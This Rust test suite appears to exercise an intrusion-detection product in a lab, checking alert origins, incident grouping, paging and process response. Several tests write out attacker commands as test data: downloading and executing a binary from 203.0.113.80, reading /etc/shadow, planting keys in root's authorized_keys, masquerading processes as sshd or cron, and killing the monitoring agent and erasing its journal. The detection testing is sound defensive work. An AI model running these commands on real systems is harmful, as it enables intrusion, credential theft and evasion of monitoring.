//! Runs administration and intrusion scenarios in the `dev/lab` environment, with real systemd,
//! sshd, cron and Apache.
//!
//! The lab has three monitored hosts (web-1, db-1 and app-1). Users log in to them from SSH clients
//! A to D, each of which has its own address.

#![expect(clippy::unwrap_used, reason = "tests panic on errors")]

use std::collections::BTreeSet;
use std::time::Duration;

use serde_json::{Value, json};
use tiercel_tests::harness::{Lab, skip, wait_for};

const TIMEOUT: Duration = Duration::from_secs(60);

const BACKUP: &str = "/usr/local/sbin/backup-etc";

fn start_or_skip(test: &str) -> Option<Lab> {
    if let Some(reason) = Lab::missing_requirement() {
        skip(test, &reason);
        return None;
    }
    Some(Lab::start().unwrap())
}

/// Joins an alert's hostname and any `origin.*` fields that it has.
fn format_origin(alert: &Value) -> String {
    let fields = ["kind", "user", "address", "name", "entry"]
        .map(|name| &alert["output_fields"][format!("origin.{name}")]);
    let parts = std::iter::once(&alert["hostname"]).chain(fields);
    Vec::from_iter(parts.filter_map(Value::as_str)).join(" | ")
}

/// Checks that the alerts have exactly these origins, each at least once.
#[track_caller]
fn check_origins(alerts: &[Value], expected: &[impl AsRef<str>]) {
    let actual: BTreeSet<String> = alerts.iter().map(format_origin).collect();
    let expected: BTreeSet<String> = expected.iter().map(|text| text.as_ref().into()).collect();
    assert_eq!(actual, expected, "{:#}", Value::from(alerts));
}

fn on_all_hosts(origin: &str) -> [String; 3] {
    ["web-1", "db-1", "app-1"].map(|host| format!("{host} | {origin}"))
}

fn has_priority(alerts: &[Value], priority: &str) -> bool {
    alerts.iter().any(|alert| alert["priority"] == priority)
}

#[test]
fn scenario_alerts_have_correct_origins() {
    let Some(lab) = start_or_skip("lab scenarios") else {
        return;
    };
    assert_eq!(lab.alerts().unwrap(), [] as [Value; 0]);

    // Routine work. Alice opens a new connection for each command.
    let alice = format!("login | alice | {}", Lab::CLIENT_A);
    check_origins(
        &lab.run_scenario("administration").unwrap(),
        &on_all_hosts(&alice),
    );
    for _ in 0..2 {
        let backup = format!("job | root | {BACKUP}");
        check_origins(&lab.run_scenario("backup").unwrap(), &on_all_hosts(&backup));

        let timer = "job | root | password-report.timer";
        check_origins(&lab.run_scenario("timer").unwrap(), &on_all_hosts(timer));
    }

    // Client A started tmux, but only client B is logged in when the command is typed.
    let tmux = format!("db-1 | login | alice | {} | tmux", Lab::CLIENT_B);
    check_origins(&lab.run_scenario("tmux").unwrap(), &[tmux]);

    let attacker = format!("app-1 | login | alice | {}", Lab::CLIENT_C);
    check_origins(&lab.run_scenario("stolen-key").unwrap(), &[attacker]);

    let web_shell = lab.run_scenario("web-shell").unwrap();
    check_origins(
        &web_shell,
        &[
            "web-1 | service | apache2.service | CGI program lookup",
            &format!("db-1 | login | deploy | {}", Lab::WEB_1),
            "web-1 | job | www-data | curl -s -o /var/tmp/update http://203.0.113.80/update; \
             chmod +x /var/tmp/update; /var/tmp/update 0",
        ],
    );
    assert_eq!(
        web_shell[0]["rule"],
        "Possible command injection in a network service"
    );

    let quiet = lab.run_scenario("quiet-intruder").unwrap();
    check_origins(
        &quiet,
        &[format!("web-1 | login | deploy | {}", Lab::CLIENT_D)],
    );
    assert!(!has_priority(&quiet, "Critical") && !has_priority(&quiet, "Error"));
}

#[test]
fn ssh_connection_leads_to_its_login() {
    let Some(lab) = start_or_skip("following an SSH connection in the lab") else {
        return;
    };
    lab.run_scenario("malicious-package").unwrap();
    lab.log_in("A", "deploy@web-1", "id bystander || true")
        .unwrap();
    let search = |text: &Value| {
        let request = json!({ "text": text });
        lab.post("/api/v1/activity/search", &request).unwrap()
    };
    let commands_around = |hit: &Value| {
        let request = json!({"hostname": hit["hostname"], "entry": hit["entry"]});
        lab.post("/api/v1/activity/excerpt", &request).unwrap()["commands"].take()
    };

    // The server's address finds both ends of the connection.
    let login = "login by deploy from 10.77.0.13";
    let found = search(&Lab::WEB_1.into());
    let hits = items(&found["matches"]);
    assert!(hits.iter().any(|hit| hit["origin"] == login), "{found}");
    assert_eq!(hits[0]["hostname"], "app-1");

    let commands = commands_around(&hits[0]);
    let connection = items(&commands)
        .iter()
        .find_map(|command| command["ssh_connections"].get(0));
    let found = search(connection.unwrap());
    assert!(
        text(&found["summary"]).starts_with("found the login; searched 3 of 3"),
        "{found}"
    );
    let hit = &found["matches"][0];
    assert_eq!([&hit["hostname"], &hit["origin"]], ["web-1", login]);
    assert!(!commands_around(hit).to_string().contains("bystander"));
}

#[test]
fn login_cannot_spoof_another_origin() {
    let Some(lab) = start_or_skip("origin spoofing in the lab") else {
        return;
    };
    let attacker = format!("db-1 | login | alice | {}", Lab::CLIENT_C);
    let backup_alerts = |command: &str| {
        let mut alerts = lab.log_in("C", "alice@db-1", command).unwrap();
        alerts.retain(|alert| alert["output_fields"]["proc.name"] == "tar");
        alerts
    };

    // The attacker runs the nightly backup command in several disguises, none of which should
    // change the origin. Piping to `cat` makes the login wait for the detached process.
    let backup = format!("sudo {BACKUP}");
    for disguise in [
        format!(
            "SSH_CONNECTION='{} 1 10.77.0.12 22' INVOCATION_ID=1 {backup}",
            Lab::CLIENT_A
        ),
        format!("cp /bin/dash cron; ./cron -c '{backup}'"),
        format!("cp /bin/dash sshd; sudo ./sshd -c '{backup}' </dev/tcp/web-1/22"),
        format!("setsid --fork sh -c 'sleep 0.3; {backup}' | cat"),
        format!("systemd-run --user --scope --unit=cron {backup}"),
    ] {
        check_origins(&backup_alerts(&disguise), &[&attacker]);
    }

    // The attacker gives a cgroup a container-style name and leaves the host's mount namespace.
    let id = "3ad7b26ded6d".repeat(6);
    let in_container = backup_alerts(&format!(
        "systemd-run --user --scope --unit=docker-{} sudo unshare --mount {BACKUP}",
        &id[..64]
    ));
    check_origins(&in_container, &[&attacker]);
    assert_eq!(in_container[0]["output_fields"]["container.id"], id[..12]);

    // `systemd --user` and `screen` run the command on the attacker's behalf. The origin is still
    // the attacker's login, with `systemd --user` or `screen` as its entry point.
    let unit = format!("systemd-run --user --wait --unit=password-report {backup}");
    check_origins(
        &backup_alerts(&unit),
        &[format!("{attacker} | systemd --user")],
    );
    let screen = format!("screen -D -m {backup}");
    check_origins(&backup_alerts(&screen), &[format!("{attacker} | screen")]);

    // `at` runs the command later, so the origin has the login's user but not its address.
    let at_job = format!("echo '{backup}; touch done' | at now; until rm done; do sleep 0.2; done");
    let origin = format_origin(&backup_alerts(&at_job)[0]);
    assert!(origin.starts_with("db-1 | login | alice | atd"), "{origin}");

    // An agent that starts in the middle of a login still finds the login's address.
    let restart = format!(
        "sudo systemctl restart tiercel-agent
         until curl -sf localhost:8765/readyz; do sleep 0.2; done
         {backup}"
    );
    check_origins(&backup_alerts(&restart), &[&attacker]);
}

#[test]
fn agent_restart_notifies_only_after_the_origin_has_alerted() {
    let Some(lab) = start_or_skip("agent restarts in the lab") else {
        return;
    };
    let restart_alerts = |client, command: &str| {
        let script = format!(
            "pid() {{ systemctl show --value --property=MainPID tiercel-agent; }}
             old=$(pid)
             {command}
             until [ $(pid) != $old ] && curl -sf localhost:8765/readyz; do sleep 0.2; done"
        );
        let mut alerts = lab.log_in(client, "alice@web-1", &script).unwrap();
        alerts.retain(|alert| text(&alert["rule"]).starts_with("Agent restarted"));
        alerts
    };
    let attack = "sudo grep -c : /etc/shadow";
    let restart = "sudo systemctl restart tiercel-agent";

    lab.log_in("D", "alice@web-1", attack).unwrap();
    let reconfigure = format!("sudo sed -i '$a#' /etc/tiercel/agent.yaml; {restart}");
    assert_eq!(restart_alerts("A", &reconfigure), [] as [Value; 0]);

    for (command, session) in [
        (restart, ""),
        ("sudo systemctl try-restart 'tiercel*'", ""),
        ("sudo service tiercel-agent restart", ""),
        ("sudo kill $old", ""),
        (&format!("tmux new -d '{restart}'"), " | tmux"),
    ] {
        check_origins(
            &restart_alerts("D", &format!("{attack}; {command}")),
            &[format!(
                "web-1 | login | alice | {}{session}",
                Lab::CLIENT_D
            )],
        );
    }
    wait_for("the notification", TIMEOUT, || {
        let bodies = Value::from(lab.received_bodies("webhook").unwrap());
        bodies.to_string().find("Agent restarted after an alert")
    })
    .unwrap();
}

fn items(list: &Value) -> &[Value] {
    list.as_array().unwrap()
}

fn text(value: &Value) -> &str {
    value.as_str().unwrap()
}

/// Returns the open incident groups in queue order.
fn open_groups(lab: &Lab) -> Vec<Value> {
    let queue = lab.get("/api/v1/queue").unwrap();
    let groups = items(&queue["groups"]).iter();
    groups
        .filter(|group| group["status"] == "open")
        .cloned()
        .collect()
}

fn names(groups: &[Value]) -> Vec<&str> {
    groups.iter().map(|group| text(&group["name"])).collect()
}

/// Applies a decision to the incidents in all open groups, at the revisions shown in the queue.
fn triage_open_groups(lab: &Lab, mut decision: Value) {
    let groups = open_groups(lab);
    let incidents = groups.iter().flat_map(|group| items(&group["incidents"]));
    decision["incidents"] = incidents
        .map(|incident| json!({"id": incident["id"], "revision": incident["revision"]}))
        .collect();
    lab.post("/api/v1/incidents/decisions", &decision).unwrap();
}

/// Counts PagerDuty pages, meaning distinct dedup keys that were triggered.
fn count_pages(lab: &Lab) -> usize {
    count_pages_with(lab, |_| true)
}

fn count_critical_pages(lab: &Lab) -> usize {
    count_pages_with(lab, |event| event["payload"]["severity"] == "critical")
}

fn count_pages_with(lab: &Lab, is_selected: impl Fn(&Value) -> bool) -> usize {
    wait_for("all notifications to be delivered", TIMEOUT, || {
        let counters = lab.get("/api/v1/counters").unwrap();
        (counters["notifications"]["pending"] == 0).then_some(())
    })
    .unwrap();

    let events = lab.received_bodies("pagerduty").unwrap();
    let triggers = events
        .iter()
        .filter(|event| event["event_action"] == "trigger" && is_selected(event));
    BTreeSet::from_iter(triggers.map(|event| text(&event["dedup_key"]))).len()
}

/// Resolves and silences the only open group. The "This is expected" dialog makes the same requests.
fn mark_expected(lab: &Lab, options: &str) {
    let groups = open_groups(lab);
    assert_eq!(groups.len(), 1, "{:?}", names(&groups));

    let key = text(&groups[0]["key"]);
    let command = format!(
        "outside tiercelctl incidents resolve --group={key} --classification=benign {options}"
    );
    lab.run(&Vec::from_iter(command.split(' '))).unwrap();
}

fn first_incident_details(lab: &Lab, group: &Value) -> Value {
    let id = text(&group["incidents"][0]["id"]);
    lab.get(&format!("/api/v1/incidents/{id}")).unwrap()
}

#[test]
fn stolen_key_does_not_inherit_owners_triage_decision() {
    let Some(lab) = start_or_skip("a stolen key in the lab") else {
        return;
    };
    let add_key = |client| {
        let command = "echo ssh-ed25519 not-a-key | sudo tee -a /root/.ssh/authorized_keys
                       sudo grep -c : /etc/shadow";
        lab.log_in(client, "alice@app-1", command).unwrap();
    };
    let login_from = |address| format!("app-1, login by alice from {address}");

    add_key("A");
    let owner_group = open_groups(&lab).remove(0);
    let mut pages = count_pages(&lab);
    assert_eq!(owner_group["name"], login_from(Lab::CLIENT_A));

    let acknowledge = json!({"action": "acknowledge"});
    let resolve = json!({"action": "resolve", "classification": "benign", "note": "a new laptop"});
    for (decision, client, address) in [
        (acknowledge, "B", Lab::CLIENT_B),
        (resolve, "C", Lab::CLIENT_C),
    ] {
        triage_open_groups(&lab, decision);
        add_key(client);

        assert_eq!(names(&open_groups(&lab)), [login_from(address)]);
        let pages_before = std::mem::replace(&mut pages, count_pages(&lab));
        assert!(
            pages > pages_before,
            "the login from {client} did not page anyone"
        );

        let search = format!("/api/v1/incidents?condition=origin.address%3D{address}");
        let results = lab.get(&search).unwrap();
        assert_eq!(names(items(&results["incidents"])), [login_from(address)]);
    }

    // Each decision affected only its own incident, and the export includes the note.
    assert_eq!(
        first_incident_details(&lab, &owner_group)["incident"]["status"],
        "acknowledged"
    );
    let resolved = lab.get("/api/v1/incidents?classification=benign").unwrap();
    assert_eq!(
        names(items(&resolved["incidents"])),
        [login_from(Lab::CLIENT_B)]
    );

    let export = format!(
        "/api/v1/incidents/{}/export",
        text(&resolved["incidents"][0]["id"])
    );
    let export = lab.run(&["api", &export]).unwrap();
    assert!(
        export.contains("resolved it as expected: a new laptop"),
        "{export}"
    );
}

#[test]
fn two_host_intrusion_creates_three_linked_groups() {
    let Some(lab) = start_or_skip("an intrusion in the lab") else {
        return;
    };

    lab.run_scenario("web-shell").unwrap();

    let groups = open_groups(&lab);
    let find_group = |prefix: &str| {
        let found = groups
            .iter()
            .find(|group| text(&group["name"]).starts_with(prefix));
        found.unwrap_or_else(|| panic!("no group starts with `{prefix}`: {:?}", names(&groups)))
    };

    // An incident's advice comes from the agent's rules, and the cluster only gets those rules
    // after the first few heartbeats.
    let web_server = wait_for("rule advice", TIMEOUT, || {
        let details = first_incident_details(&lab, find_group("web-1, service apache2"));
        (!items(&details["advice"]).is_empty()).then_some(details)
    })
    .unwrap();
    let login = first_incident_details(&lab, find_group("db-1, login by deploy from"));
    let job = first_incident_details(&lab, find_group("web-1, scheduled job for www-data"));
    assert_eq!(groups.len(), 3, "{:?}", names(&groups));
    assert_eq!(
        web_server["entry_point"],
        "apache2, CGI program lookup, as www-data"
    );

    let related_ids = |details: &Value| -> BTreeSet<String> {
        let related = items(&details["related"]).iter();
        related
            .map(|other| text(&other["incident"]["id"]).to_owned())
            .collect()
    };
    let id = |details: &Value| text(&details["incident"]["id"]).to_owned();
    assert_eq!(related_ids(&login), [id(&web_server), id(&job)].into());

    // The job is related to the web server's incident because both download the same URL.
    assert_eq!(related_ids(&web_server), [id(&login), id(&job)].into());

    // Every incident triggers a page. The web server and login incidents start with a warning, and
    // their pages are updated when a more severe alert follows.
    let pages = count_pages(&lab);
    assert!((3..=4).contains(&pages), "{pages} pages");
    assert!(count_critical_pages(&lab) >= 2);
}

#[test]
fn database_incident_shows_the_attack_and_folds_the_server() {
    let Some(lab) = start_or_skip("a database incident in the lab") else {
        return;
    };
    let restart = "sudo systemctl restart 'postgresql@*'";
    lab.log_in("A", "alice@db-1", restart).unwrap();
    let alerts = lab.run_scenario("database-takeover").unwrap();
    let alert = alerts
        .iter()
        .find(|alert| alert["rule"] == "Program started by a database server");
    let path = format!("/api/v1/incidents/{}", text(&alert.unwrap()["incident"]));
    let has_run_at = |details: &Value| {
        details["activity"]["indicators"]
            .to_string()
            .contains("/at\"")
    };
    let details = wait_for("the last command", TIMEOUT, || {
        lab.get(&path).ok().filter(has_run_at)
    })
    .unwrap();

    assert!(
        text(&details["summary"]).starts_with("PostgreSQL on db-1"),
        "{details}"
    );
    assert!(
        text(&details["entry_point"]).contains("command curl"),
        "{details}"
    );
    assert_eq!(details["clients"], json!(["127.0.0.1"]));

    let mut commands = items(&details["activity"]["commands"]).iter();
    let first = commands
        .find(|command| command["relation"] == "descendant")
        .unwrap();
    assert_ne!(first["findings"], json!([]), "{first}");

    let cleanup = details["activity"]["cleanup"].to_string();
    assert!(
        cleanup.contains(r#""path":"/var/lib/postgresql/vacuumd""#)
            && !cleanup.contains("/etc/shadow"),
        "{cleanup}"
    );
}

#[test]
fn multi_stage_intrusions_are_critical_and_outrank_routine_work() {
    let Some(lab) = start_or_skip("multi-stage intrusions in the lab") else {
        return;
    };
    let intrusions = [
        (
            "implant",
            format!("web-1, login by alice from {}", Lab::CLIENT_D),
        ),
        ("database-takeover", "db-1, service postgresql".to_owned()),
        (
            "malicious-package",
            "app-1, scheduled job for runner".to_owned(),
        ),
    ];
    for (scenario, _) in &intrusions {
        let pages = count_critical_pages(&lab);
        lab.run_scenario(scenario).unwrap();
        assert!(count_critical_pages(&lab) > pages, "{scenario}");
    }

    // Routine work runs last, because ties in the queue go to the most recent incident.
    for scenario in ["administration", "backup", "deployment"] {
        let alerts = lab.run_scenario(scenario).unwrap();
        assert!(!has_priority(&alerts, "Critical"), "{scenario}");
    }

    let groups = open_groups(&lab);
    let queue = names(&groups);
    let first_routine = queue
        .iter()
        .position(|name| {
            [Lab::CLIENT_A, Lab::CLIENT_B, BACKUP]
                .iter()
                .any(|part| name.contains(part))
        })
        .unwrap();
    for (_, origin) in &intrusions {
        let is_above = queue[..first_routine]
            .iter()
            .any(|name| name.starts_with(origin));
        assert!(is_above, "{origin}: {queue:?}");
    }
}

#[test]
fn escalation_names_its_reasons_and_can_be_marked_expected() {
    let Some(lab) = start_or_skip("an expected escalation in the lab") else {
        return;
    };
    let job =
        "curl -s -o tool 203.0.113.80; chmod +x tool; ./tool 0; echo @yearly true | crontab -";
    let run_job = || {
        lab.run_and_collect_alerts(&["cron", "app-1", "deploy", job])
            .unwrap()
    };

    let alerts = run_job();
    let escalation = alerts
        .iter()
        .find(|alert| alert["rule"] == "Multi-stage attack")
        .unwrap();
    assert!(text(&escalation["output"]).contains("+ Scheduled job changed"));

    let pages = count_pages(&lab);
    mark_expected(&lab, "--silence=forever");
    assert!(has_priority(&run_job(), "Critical"));
    assert_eq!(names(&open_groups(&lab)), [] as [&str; 0]);
    assert_eq!(count_pages(&lab), pages);
}

#[test]
fn silenced_backup_command_still_pages_when_run_from_a_login() {
    let Some(lab) = start_or_skip("a backup in the lab") else {
        return;
    };

    // The second run's alerts join the incidents from the first run.
    lab.run_scenario("backup").unwrap();
    lab.run_scenario("backup").unwrap();
    let groups = open_groups(&lab);
    assert_eq!(
        names(&groups),
        [format!("3 hosts, scheduled job for root: {BACKUP}")]
    );
    assert_eq!(groups[0]["total"], 3);
    assert_eq!(count_pages(&lab), 1);

    mark_expected(&lab, "--silence=forever");

    assert!(!lab.run_scenario("backup").unwrap().is_empty());
    assert_eq!(names(&open_groups(&lab)), [] as [&str; 0]);
    assert_eq!(count_pages(&lab), 1);

    lab.log_in("C", "alice@db-1", &format!("sudo {BACKUP}"))
        .unwrap();
    let login = format!("db-1, login by alice from {}", Lab::CLIENT_C);
    assert_eq!(names(&open_groups(&lab)), [login]);
    assert_eq!(count_pages(&lab), 2);
}

#[test]
fn expected_work_is_quiet_and_intrusions_still_page() {
    let Some(lab) = start_or_skip("expected work in the lab") else {
        return;
    };

    lab.run_scenario("backup").unwrap();
    mark_expected(&lab, "--silence=forever");
    lab.log_in("A", "alice@web-1", "sudo grep -c deploy /etc/shadow")
        .unwrap();
    mark_expected(&lab, "--silence=30days --administration --hosts=*");
    assert_eq!(items(&lab.get("/api/v2/silences").unwrap()).len(), 2);

    // The silences must also cover Alice's other administration work, which triggers different
    // rules and reaches db-1 and app-1 for the first time.
    let pages = count_pages(&lab);
    for scenario in ["backup", "administration"] {
        assert!(!lab.run_scenario(scenario).unwrap().is_empty());
    }
    assert_eq!(names(&open_groups(&lab)), [] as [&str; 0]);
    assert_eq!(count_pages(&lab), pages);

    // Client A is Alice's own machine, and B is on her network.
    for (scenario, client, user) in [
        ("long-intrusion", "A", "alice"),
        ("stolen-key", "C", "alice"),
        ("stolen-key", "B", "alice"),
        ("quiet-intruder", "D", "deploy"),
        ("quiet-intruder", "B", "alice"),
    ] {
        let pages = count_pages(&lab);
        lab.run(&["intrude", scenario, client, user]).unwrap();
        assert!(count_pages(&lab) > pages, "{scenario} from {client}");

        let timeline = first_incident_details(&lab, &open_groups(&lab)[0])["timeline"].take();
        let shows_silenced = items(&timeline)
            .iter()
            .any(|entry| entry["silenced"] == true);
        assert_eq!(shows_silenced, client == "A", "{timeline:#}");
        triage_open_groups(
            &lab,
            json!({"action": "resolve", "classification": "true_positive"}),
        );
    }
}

#[test]
fn quiet_attacker_gets_own_group_and_page_amid_admin_work() {
    let Some(lab) = start_or_skip("a quiet attacker in the lab") else {
        return;
    };
    for scenario in ["administration", "deployment"] {
        lab.run_scenario(scenario).unwrap();
    }
    triage_open_groups(&lab, json!({"action": "acknowledge"}));
    let pages_before = count_pages(&lab);

    lab.run_scenario("quiet-intruder").unwrap();

    let login = format!("web-1, login by deploy from {}", Lab::CLIENT_D);
    assert_eq!(names(&open_groups(&lab)), [login]);
    assert_eq!(count_pages(&lab), pages_before + 1);
}

#[test]
fn long_intrusion_activity_survives_loss_of_agent_and_journal() {
    let Some(lab) = start_or_skip("the long intrusion in the lab") else {
        return;
    };
    let alerts = lab.run_scenario("long-intrusion").unwrap();
    check_origins(
        &alerts,
        &[format!("app-1 | login | deploy | {}", Lab::CLIENT_C)],
    );
    let path = format!("/api/v1/incidents/{}", text(&alerts[0]["incident"]));

    // The scenario has one command per line. Recorded command lines omit redirections and redact
    // the password.
    let scenario = include_str!("../../dev/lab/scenarios/long-intrusion.sh");
    let script_lines = scenario.split("COMMANDS\n").nth(1).unwrap().lines();
    let expected = Vec::from_iter(script_lines.map(|line| {
        let command = line.split(" <").next().unwrap();
        command
            .replace("$download_server", "203.0.113.80")
            .replace("planted-7Hq2", "***")
    }));
    let find_last_command = || {
        lab.get(&path)
            .ok()
            .filter(|incident| incident.to_string().contains(r#""command":"date""#))
    };
    let activity =
        wait_for("the last command", TIMEOUT, find_last_command).unwrap()["activity"].take();

    let running = lab.get(&format!("{path}/processes")).unwrap();
    let implant = &running["processes"][0];
    assert_eq!(
        (text(&implant["command"]), &implant["alerted"]),
        ("fontd 600", &json!(true))
    );
    assert!(text(&implant["sockets"][0]).ends_with("->203.0.113.80:80"));

    let cleanup = items(&activity["cleanup"])
        .iter()
        .map(|file| text(&file["path"]));
    assert_eq!(
        Vec::from_iter(cleanup),
        [
            "/home/deploy/.ssh/authorized_keys",
            "/var/spool/cron/crontabs/deploy",
            "/tmp/fontd",
            "/home/deploy/.ssh/id_ed25519",
            "/etc/shadow",
            "/home/deploy/.cache/fonts/k",
            "/home/deploy/.cache/fonts/e.tgz"
        ]
    );

    // The login banner scripts must not produce any non-routine indicators, and searching for the
    // attacker's source address must find the host.
    let non_routine = items(&activity["indicators"])
        .iter()
        .filter(|indicator| indicator["routine"] == false);
    assert_eq!(
        Vec::from_iter(non_routine.map(|indicator| text(&indicator["source"]))),
        ["/tmp/fontd", "curl", "curl", "the login", "curl"]
    );
    let address = json!({"text": "198.51.100.30"});
    let results = lab.post("/api/v1/activity/search", &address).unwrap();
    assert_eq!(results["matches"][0]["hostname"], "app-1", "{results}");

    // `uname` exits immediately, so the agent has to open the file by path to hash it. The
    // sandboxing in the agent's systemd unit must allow this.
    assert!(
        activity["indicators"]
            .to_string()
            .contains("/usr/bin/uname")
    );

    let hash = &activity["indicators"][0];
    assert_eq!(hash["source"], "/tmp/fontd");
    let results = lab
        .post("/api/v1/activity/search", &json!({"text": hash["value"]}))
        .unwrap();
    assert_eq!(results["searched"][1]["warnings"], json!([]));
    assert!(
        text(&results["summary"]).starts_with("found on 2 hosts; searched 3 of 3 hosts"),
        "{results}"
    );
    assert_eq!(
        results["matches"][1]["activity"],
        "report-helper 1 → /usr/local/bin/report-helper"
    );

    let erase = "systemctl kill --signal=KILL tiercel-agent; systemctl stop tiercel-agent
                 rm -r /var/lib/tiercel/spool/journal";
    lab.run(&["on", "app-1", "sh", "-ec", erase]).unwrap();

    let commands = lab.get(&path).unwrap()["activity"]["commands"].take();
    let mut entries = items(&commands).iter();
    for command in &expected {
        assert!(
            entries.any(|entry| entry["command"] == *command),
            "{command}: {commands:#}"
        );
    }
    let alerting = items(&commands)
        .iter()
        .filter(|entry| entry["findings"] != json!([]));
    assert_eq!(expected.len(), 30);
    assert!(alerting.count() <= 8, "{commands:#}");
}

/// Waits until the alert's incident lists `command` as running, then requests an action against it.
fn respond(lab: &Lab, alert: &Value, command: &str, action: &str, target: &str) -> Value {
    let path = format!("/api/v1/incidents/{}", text(&alert["incident"]));
    let find = || {
        let running = lab.get(&format!("{path}/processes")).ok()?;
        items(&running["processes"])
            .iter()
            .find(|candidate| candidate["command"] == command)
            .cloned()
    };
    let process = wait_for(command, TIMEOUT, find).unwrap();

    let request = json!({
        "hostname": process["hostname"],
        "process": process["id"],
        "action": action,
        "target": target,
        "reason": "an attacker",
    });
    lab.post(&format!("{path}/responses"), &request).unwrap()
}

#[test]
fn pauses_and_kills_attacker_login_under_systemd() {
    let Some(lab) = start_or_skip("response in the lab") else {
        return;
    };
    let on_host = |script: &str| lab.run(&["on", "web-1", "sh", "-c", script]).unwrap();

    // Alice and the attacker each start a daemon. The attacker's daemon appends a line to
    // `/tmp/runs` on every iteration, and to `/tmp/downloads` after every successful download.
    lab.log_in(
        "A",
        "alice@web-1",
        "setsid --fork sleep 901 >/dev/null 2>&1",
    )
    .unwrap();
    let intrusion = "sudo head -c 0 /etc/shadow
        nohup sleep 902 >/dev/null 2>&1 &
        setsid --fork sh -c 'while sleep 0.2; do
            echo >>/tmp/runs; curl -s -m 1 -o /dev/null http://203.0.113.80/update && echo >>/tmp/downloads
        done' >/dev/null 2>&1";
    let alerts = lab.log_in("C", "deploy@web-1", intrusion).unwrap();

    // The attacker also keeps a second session open. logind moves that session's sshd process into
    // the session's cgroup.
    let second_session = format!(
        "{} login C deploy@web-1 sleep 100 >/dev/null 2>&1 &",
        Lab::script().display()
    );
    lab.run(&["outside", "sh", "-c", &second_session]).unwrap();
    let apply_action = |action: &str| {
        let result = respond(&lab, &alerts[0], "sleep 902", action, "login");
        assert_eq!(result["result"], "applied", "{result}");
    };
    let is_growing = |file: &str| {
        on_host(&format!(
            "sleep 1.2; a=$(wc -l <{file}); sleep 3; [ $a = $(wc -l <{file}) ] || echo yes"
        )) == "yes\n"
    };
    assert!(is_growing("/tmp/downloads"));

    apply_action("pause");
    assert!(!is_growing("/tmp/downloads"));
    assert_eq!(
        on_host("tiercel-agent response undo --all"),
        "actions undone: 1\n"
    );
    assert!(is_growing("/tmp/downloads"));

    // systemd kills the agent and the responder together, then restarts them. This must lift the
    // pause.
    apply_action("pause");
    assert!(!is_growing("/tmp/runs"));
    on_host("systemctl kill --signal=KILL tiercel-agent");
    wait_for("the pause to be lifted", TIMEOUT, || {
        is_growing("/tmp/downloads").then_some(())
    })
    .unwrap();

    // The pause is lifted before capture resumes. This waits until the agent is ready.
    on_host("systemctl start tiercel-agent");

    let alert = &alerts[0];
    let killed = respond(&lab, alert, "sleep 902", "kill", "login");

    // The restart left a gap in the journal.
    assert_eq!(killed["result"], "incomplete", "{killed}");
    assert_eq!(killed["survivors"], json!([]));
    assert!(!is_growing("/tmp/runs"));

    let running = lab
        .get(&format!(
            "/api/v1/incidents/{}/processes",
            text(&alert["incident"])
        ))
        .unwrap();
    assert_eq!(running["total"], 0, "{running}");
    assert_eq!(
        on_host("pgrep -a -x sleep | cut -d ' ' -f 2-"),
        "sleep 901\n"
    );
    assert_eq!(
        lab.run(&[
            "login",
            "A",
            "alice@web-1",
            "curl -s -o /dev/null -w %{http_code} localhost"
        ])
        .unwrap(),
        "200"
    );
}
